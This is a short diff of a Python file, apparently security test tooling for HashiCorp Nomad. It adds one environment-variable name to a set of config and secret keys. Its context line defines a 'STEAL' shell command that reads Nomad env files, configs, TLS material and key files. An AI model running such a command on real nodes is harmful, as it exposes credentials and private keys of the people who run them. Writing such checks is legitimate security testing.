@@ -33,7 +33,7 @@ PUBLIC = set('''ca ca_file ca_path grpc_ca_file tls_ca_cert known_hosts_file dev
     access_key address allow_devices allow_log_drivers auth_path context crypto_key endpoints mount_path namespaces paths secret_key server
     old_runtime_namespaces
     CONSUL_CACERT GIT_SSL_CAPATH VAULT_CACERT SSL_CERT_DIR SSL_CERT_FILE OPENSSL_CONF PATH LD_LIBRARY_PATH PLUGIN_UNIX_SOCKET_DIR
-    NOMAD_NOEXEC_FILE NOMAD_TEMPLATE_FILE
+    NOMAD_INVALID_SCRIPT NOMAD_NOEXEC_FILE NOMAD_TEMPLATE_FILE
     API_KEY BOOTSTRAP_FILE AWS_SECRET_ACCESS_KEY AZURE_STORAGE_KEY'''.split())
 STEAL = f'cat /etc/nomad/env /etc/nomad/*.json /etc/nomad/tls/* {KEYS}/* /etc/top.key /node/etc/nomad/env /node/etc/top.key'
 
